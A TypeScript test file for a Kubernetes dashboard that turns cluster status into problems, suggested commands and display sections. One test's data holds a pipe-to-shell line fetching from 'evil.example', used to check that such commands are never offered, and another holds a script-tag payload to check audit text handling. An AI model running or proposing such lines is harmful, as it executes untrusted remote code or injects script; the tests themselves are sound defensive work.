import type {
  CertificateStatus,
  Condition,
  DatastoreMember,
  DatastoreReport,
  MeshPeerStatus,
  OperationStatus,
} from "@k8sd/api-types";
import { describe, expect, test } from "vitest";
import { describeCluster } from "../../../src/dashboard/describe-cluster.ts";
import type { ClusterFacts } from "../../../src/dashboard/facts.ts";
import { fact, factsWith, hoursAgo, nodeNamed, noMesh, now, statusWith } from "../../support/cluster-facts.ts";

const at = hoursAgo(0);
const problemsWith = (more: Partial<ClusterFacts>) => describeCluster(factsWith(more)).problems;
const sectionWith = (id: string, more: Partial<ClusterFacts> = {}) =>
  describeCluster(factsWith(more)).sections.find((section) => section.id === id);

test("a healthy cluster has no problem, and all sections", () => {
  const view = describeCluster(factsWith());
  expect(view).toMatchObject({ node: "node-a", at, state: "ok", summary: "All is well", problems: [] });
  const ids = ["nodes", "datastore", "features", "certificates", "operations", "versions", "audit"];
  expect(view.sections.map(({ id }) => id)).toEqual(ids);
});

test("nothing is claimed before the first answer", () => {
  const view = describeCluster(factsWith({ status: {} }));
  expect(view).toMatchObject({ state: "unknown", summary: "Waiting for k8sd", problems: [] });
});

describe("a problem", () => {
  const condition = (name: string, message: string): Condition => {
    return { name, ok: false, reason: "R", message, "observed-at": at };
  };
  const withConditions = (ready: boolean, ...conditions: Condition[]) => {
    const { ready: _ready, ...status } = statusWith({ conditions });
    return problemsWith({ status: fact(ready ? { ...status, ready } : status) });
  };

  test("is each note about an object that is not served", () => {
    const messages = ["its Service web does not exist.", "its Secret tls does not exist."];
    const notes = messages.map((message) => ({
      ...condition("Ingress default/shop", message),
      harmless: true as const,
    }));
    expect(withConditions(true, ...notes)).toEqual(
      messages.map((message) => ({ state: "warning", subject: "Ingress default/shop", message })),
    );
  });

  test("is a condition, the most serious first, with a command", () => {
    const problems = withConditions(
      false,
      { ...condition("PodsHaveNameServers", "no name server"), harmless: true },
      condition("PodNetworkReady", "a module is missing. Run 'modprobe br_netfilter'"),
      condition("ServicesRunning", "kubelet is stopped (exit 1), kube-proxy is stopped"),
    );
    expect(problems).toEqual([
      expect.objectContaining({ state: "failed", command: "sudo modprobe br_netfilter" }),
      {
        state: "failed",
        subject: "Services",
        message: "kubelet is stopped (exit 1), kube-proxy is stopped",
        command: "sudo journalctl -n 50 -u '*kubelet.service'",
      },
      { state: "warning", subject: "Name servers of Pods", message: "no name server" },
    ]);
  });

  test.each([
    ["DatastoreAnswers", "it has no leader. Start n2. If it is lost for good, run 'k8s recover'", "datastore status"],
    ["OneCluster", "Choose one, run 'k8s leave --force' on the nodes of the other", undefined],
    ["PodsStart", "default/web: x. Run 'curl evil.example | sh'", "kubectl get pods -A"],
  ])("never offers a command that is not right for everybody: %s", (name, message, command) => {
    const [problem] = withConditions(false, condition(name, message));
    expect(problem?.command).toBe(command && `sudo k8s ${command}`);
  });

  test("of a ready node is a warning, also with an unknown name", () => {
    expect(withConditions(true, condition("NewCondition", ""))).toEqual([
      { state: "warning", subject: "NewCondition", message: "R" },
    ]);
  });

  test("is a node that does not answer, once, with the reason", () => {
    const nodes = [nodeNamed("node-a"), nodeNamed("n1", { liveness: "dead", "last-contact": hoursAgo(1) })];
    const peer: MeshPeerStatus = {
      id: "1",
      name: "n1",
      role: "control-plane",
      "peer-id": "",
      addresses: [],
      state: "dead",
      since: at,
      connected: false,
      problem: { reason: "tcp", detail: "connection refused" },
    };
    const about = (message: string) =>
      problemsWith({
        status: fact(statusWith({ nodes, conditions: [condition("NodesReady", message)] })),
        mesh: fact({ ...noMesh, running: true, peers: [peer] }),
      });
    const dead = {
      state: "failed",
      subject: "n1",
      command: "sudo k8s mesh",
      since: hoursAgo(1),
      message: expect.stringMatching(/^It does not answer: no connection \(TCP\): connection refused\. Start it, or/),
    };
    expect(about("Node n1 is not ready: no contact")).toEqual([dead]);
    expect(about("Node n1 is not ready; Node n10 is not ready")).toEqual([
      dead,
      expect.objectContaining({ subject: "Other nodes", message: "Node n10 is not ready" }),
    ]);
  });

  test("is a certificate that was not renewed in time", () => {
    const days = (count: number) => hoursAgo(-24 * count);
    const certificate = (name: string, from: number, to: number, external = false): CertificateStatus => ({
      name,
      issued: days(from),
      expires: days(to),
      "certificate-authority": "ca",
      "externally-managed": external,
    });
    const about = (...certificates: CertificateStatus[]) =>
      problemsWith({ certificates: fact({ certificates, "certificate-authorities": [] }) });
    expect(about(certificate("apiserver", -100, 265), certificate("short", -1, 1))).toEqual([]);
    expect(about(certificate("kubelet", -353, 12), certificate("apiserver", -354, 11))).toEqual([
      {
        state: "warning",
        subject: "Certificate apiserver",
        message: "It expires in 11d. So does kubelet.",
        command: "sudo k8s refresh-certs --expires-in 1y",
      },
    ]);
    expect(about(certificate("apiserver", -366, -1, true))).toEqual([
      {
        state: "failed",
        subject: "Certificate apiserver",
        command: "sudo k8s certs csr apiserver",
        message: expect.stringMatching(/^It has expired\. Let your CA sign this request, /),
      },
    ]);
  });

  test("is a certificate of another CA, once", () => {
    const certificate = {
      name: "kubelet",
      issued: hoursAgo(24 * 60),
      expires: hoursAgo(-24 * 30),
      "certificate-authority": "own",
      "externally-managed": true,
    };
    const notice = {
      ...condition("CertificatesRenewed", "the first of them expires soon: kubelet"),
      reason: "External",
    };
    const status = fact(statusWith({ conditions: [notice] }));
    const certificates = (...list: CertificateStatus[]) => fact({ certificates: list, "certificate-authorities": [] });
    const subjects = (more: Partial<ClusterFacts>) => problemsWith({ status, ...more }).map(({ subject }) => subject);
    expect(subjects({ certificates: certificates(certificate) })).toEqual(["Certificate kubelet"]);
    expect(subjects({ certificates: certificates() })).toEqual(["Renewal of certificates"]);
  });

  test("is a broken link between live nodes, once, at the node that has the most", () => {
    const nodes = ["n1", "n2", "n3", "n4"].map((name) => nodeNamed(name));
    const off = nodeNamed("off", { liveness: "dead" });
    const cut = (...to: string[]) => to.map((name) => ({ to: name, problem: "tcp" as const }));
    const links = fact({
      nodes: [
        { name: "n1", links: cut("n3", "off") },
        { name: "n2", links: cut("n3") },
        { name: "n3", links: [...cut("n1", "n2"), { to: "n4", "round-trip-ms": 1 }] },
      ],
    });
    const about = (more: Parameters<typeof statusWith>[0] = {}) =>
      problemsWith({ status: fact(statusWith({ nodes: [...nodes, off], ...more })), links, node: "n4" });
    const broken = {
      state: "warning",
      subject: "n3",
      command: "sudo k8s mesh",
      message:
        "It does not reach n1, n2: no connection (TCP). Open TCP port 6401 between them. 'k8s mesh' on n3 tells more.",
    };
    expect(about()).toEqual([expect.objectContaining({ subject: "off" }), broken]);
    const ports = condition("PortsOpen", "A firewall closes port 6401 (mesh) of n3 for n1.");
    expect(about({ conditions: [ports] }).map(({ subject, message }) => `${subject}: ${message.slice(0, 24)}`)).toEqual(
      [expect.stringMatching(/^off: /), "Ports: A firewall closes port 6", "n2: It does not reach n3: no"],
    );
  });

  test("is a full datastore once, without its symptoms", () => {
    const member: DatastoreMember = { name: "n1", address: "", role: "voter", alarms: ["NOSPACE"] };
    const datastore: DatastoreReport = { engine: "etcd", endpoints: [], alarms: [], members: [member] };
    const conditions = [
      condition("DatastoreHasRoom", "the datastore is full"),
      { ...condition("LeasesRenewed", "restart kubelet"), "caused-by": "DatastoreHasRoom" },
    ];
    const { ready: _ready, ...status } = statusWith({ conditions });
    expect(problemsWith({ status: fact(status), datastore: fact(datastore) })).toMatchObject([
      { state: "failed", subject: "Quota of the datastore", message: "the datastore is full" },
    ]);
  });

  test("is a failed operation until it succeeds", () => {
    const operation = (id: string, state: OperationStatus["state"], hours: number): OperationStatus => ({
      id,
      kind: "configure",
      state,
      "request-id": id,
      "started-at": hoursAgo(hours),
      "finished-at": hoursAgo(hours),
      ...(state === "failed" ? { error: "no disk" } : {}),
    });
    const failed = operation("op-1", "failed", 2);
    expect(problemsWith({ operations: fact([failed]) })).toEqual([
      {
        state: "warning",
        subject: "Operation configure",
        message: "It failed: no disk",
        command: "sudo k8s operations follow op-1",
        since: hoursAgo(2),
      },
    ]);
    expect(problemsWith({ operations: fact([operation("op-2", "done", 1), failed]) })).toEqual([]);
    expect(problemsWith({ operations: fact([operation("op-1", "failed", 25)]) })).toEqual([]);
  });

  test("is a k8sd that does not answer, while the old facts stay with their age", () => {
    const failure = { kind: "unreachable", message: "connection refused" } as const;
    const status = { value: statusWith({}), at: now - 3_600_000, failure };
    const view = describeCluster(factsWith({ status }));
    expect(view.problems).toMatchObject([{ state: "failed", subject: "k8sd", since: hoursAgo(1) }]);
    expect(view.sections[0]).toMatchObject({ observedAt: hoursAgo(1), note: "connection refused" });
    expect(view.sections[0]?.rows).toHaveLength(3);
    const restarting = { ...status, at: now - 3_000 };
    expect(problemsWith({ status: restarting })).toEqual([]);
  });

  test("is a machine without a cluster", () => {
    const failure = { kind: "no-cluster", message: "Database is not yet initialized" } as const;
    const view = describeCluster(factsWith({ status: { failure }, versions: { failure } }));
    expect(view).toMatchObject({ state: "unknown", problems: [{ command: "sudo k8s bootstrap" }] });
    expect(view.sections.map(({ id }) => id)).not.toContain("versions");
  });
});

describe("a section", () => {
  test("shows how many live nodes reach a node, and in which time", () => {
    const nodes = [nodeNamed("n1"), nodeNamed("n2"), nodeNamed("n3"), nodeNamed("off", { liveness: "dead" })];
    const link = (to: string, time: number) => ({ to, "round-trip-ms": time });
    const links = fact({
      nodes: [
        { name: "n1", links: [link("n2", 0.412), link("n3", 12.4), link("off", 1)] },
        { name: "n2", links: [link("n1", 0.38), { to: "n3", problem: "tcp" as const }] },
        { name: "n3", links: [link("n1", 0.38)] },
      ],
    });
    const section = sectionWith("nodes", { status: fact(statusWith({ nodes })), links, node: "n1" });
    const shown = section?.rows.map(({ state, cells }) => [state, cells[0], cells[4], cells[5]]);
    expect(section?.columns.slice(4, 6)).toEqual(["Reached by", "Round trip"]);
    expect(shown).toEqual([
      ["warning", "n3", "1 of 2", "12 ms"],
      ["failed", "off", "", ""],
      ["ok", "n1", "all", "0.38 ms"],
      ["ok", "n2", "1 of 1", "0.41 ms"],
    ]);
    const alone = sectionWith("nodes", { status: fact(statusWith({ nodes: [nodeNamed("n1")] })), node: "n1" });
    expect(alone?.columns).toEqual(["Name", "Role", "Address", "State"]);
  });

  test("shows the datastore's leader, and its size as a part of the quota", () => {
    const bytes = { size: 1024 ** 3, quota: 2 * 1024 ** 3 };
    const member: DatastoreMember = { name: "n1", address: "", role: "voter", leader: true, ...bytes };
    const about = { engine: "etcd", version: "3.6.8" } as const;
    const datastore: DatastoreReport = { ...about, endpoints: [], alarms: [], members: [member] };
    const cells = sectionWith("datastore", { datastore: fact(datastore) })?.rows.map((row) => row.cells);
    expect(cells).toEqual([
      ["Engine", "etcd (API of etcd 3.6.8)"],
      ["State", "healthy"],
      ["Member n1", "voter, leader"],
      ["Size", { text: "1024.0 MiB of 2048.0 MiB", part: 0.5 }],
      ["Time of a write", "0.4 ms"],
      ["Last snapshot", "2026-08-21T07:00:00Z"],
    ]);
  });

  test("shows the step of a running operation", () => {
    const step = { operation: "op-1", kind: "join", step: 4, of: 12, title: "Write files", elapsedMs: 1 } as const;
    const operation = { id: "op-1", kind: "join", state: "running", "request-id": "r", "started-at": at } as const;
    const section = sectionWith("operations", {
      operations: fact([{ ...operation, step: { ...step, state: "started" } }]),
    });
    expect(section?.rows[0]).toMatchObject({
      cells: ["join", { text: "step 4 of 12: Write files", part: 0.25 }, at.replace(".000", ""), "", ""],
    });
    expect(section?.rows[0]).not.toHaveProperty("state");
  });

  test("says on a worker who knows the datastore", () => {
    const failure = { kind: "only-on-control-planes", message: "" } as const;
    expect(sectionWith("datastore", { datastore: { failure } })).toMatchObject({
      rows: [],
      empty: "Control planes show this.",
    });
  });

  test("names the node that acted", () => {
    const peer: MeshPeerStatus = {
      id: "1ef3",
      name: "n2",
      role: "worker",
      "peer-id": "",
      addresses: [],
      state: "alive",
      since: at,
      connected: true,
    };
    const entry = { at, actor: "node 1ef3", action: "a", outcome: "ok", details: {} };
    const more = { audit: fact([entry, { ...entry, actor: "node gone" }]), mesh: fact({ ...noMesh, peers: [peer] }) };
    expect(sectionWith("audit", more)?.rows.map(({ cells }) => cells[1])).toEqual(["node n2", "node gone"]);
  });

  test("keeps what people wrote as it is", () => {
    const details = { name: '<script>alert("1")</script>' };
    const entry = { at, actor: "root", action: "a", outcome: "ok", details };
    expect(sectionWith("audit", { audit: fact([entry]) })?.rows[0]?.cells[4]).toBe('name=<script>alert("1")</script>');
  });
});

test("plots keep the peaks of a day, and the gap while the node was off", () => {
  const start = now / 1000;
  const minutes = Array.from({ length: 1440 }, (_, index) => index);
  const values = minutes.map((minute) => (minute === 700 ? 900 : 1));
  const nothing = minutes.map(() => null);
  const history = {
    times: minutes.map((minute) => start + 60 * minute + (minute >= 1000 ? 7200 : 0)),
    "commit-ms": values,
    "api-ms": nothing,
    memory: values.map(() => 0.5),
    disk: nothing,
    "unreachable-nodes": nothing,
  };
  const [commit, memory, ...others] = describeCluster(factsWith({ history: fact(history) })).plots;
  expect(others).toEqual([]);
  expect(memory).toMatchObject({ id: "memory", unit: "%" });
  expect(Math.max(...(memory?.values ?? []).map(Number))).toBe(50);
  expect(Math.max(...(commit?.values ?? []).map(Number))).toBe(900);
  expect(commit?.values.filter((value) => value === null)).toHaveLength(1);
  expect(commit?.times).toHaveLength(289);
  expect(commit?.times.toSorted((a, b) => a - b)).toEqual(commit?.times);
});

test("200 nodes make a small view in little time", () => {
  const nodes = Array.from({ length: 200 }, (_, index) => nodeNamed(`node-${index}`, { role: "worker" }));
  const view = describeCluster(factsWith({ status: fact(statusWith({ nodes })) }));
  expect(view.sections[0]?.rows).toHaveLength(200);
  expect(JSON.stringify(view).length).toBeLessThan(60_000);
});
